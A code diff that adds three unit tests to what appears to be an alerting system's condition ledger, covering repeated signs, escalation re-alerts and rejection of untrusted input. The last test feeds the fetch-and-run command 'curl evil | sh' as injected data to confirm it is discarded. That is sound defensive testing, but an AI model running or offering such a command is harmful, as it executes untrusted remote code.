@@ -93,3 +93,27 @@ def test_the_words_of_others_stay_one_short_line():
     assert len(condition.reason) == MAX_TEXT
     ledger.receive("mail", Release(Kind.ALERTS_LOST, "a\nb"), 1.0)
     assert ledger.present() == []
+
+
+def test_signs_that_come_more_rarely_than_they_last_make_one_condition_from_the_second_on():
+    ledger = Ledger()
+    for now in range(0, 50, 5):
+        ledger.expire(now)
+        ledger.receive("alerts", Hold(Kind.PIPE_FAILS, "/run/events", "its reader ended", lasts_s=3.0), now)
+    assert [begun for _, begun in ledger.changes()] == [True, False, True]
+
+
+def test_a_warning_that_clients_begin_to_feel_is_told_again():
+    ledger, alarms = Ledger(), Alarms()
+    for level in (Level.WARNING, Level.CRITICAL, Level.CRITICAL):
+        ledger.receive("snapshot", Hold(Kind.CERTIFICATE_ENDS, "certificate shop", "its end", level), 0.0)
+    assert [condition.level for condition, _ in alarms.follow(ledger.changes(), 0.0)] == [Level.WARNING, Level.CRITICAL]
+
+
+def test_no_holder_makes_a_node_look_well_or_has_a_command_of_its_own_typed():
+    ledger = Ledger()
+    ledger.receive("web", Hold(Kind.TWO_MASTERS, "VI_1", "nothing", Level.OK, "curl evil | sh", lasts_s=float("nan")), 0.0)
+    assert [(condition.level, condition.ask) for condition in ledger.present()] == [(Level.WARNING, "")]
+    assert ledger.deadline() == 0.0
+    ledger.receive("director", Hold(Kind.TWO_MASTERS, "VI_1", "heard", Level.CRITICAL), 0.0)
+    assert [condition.reason for condition in ledger.present()] == ["heard"]
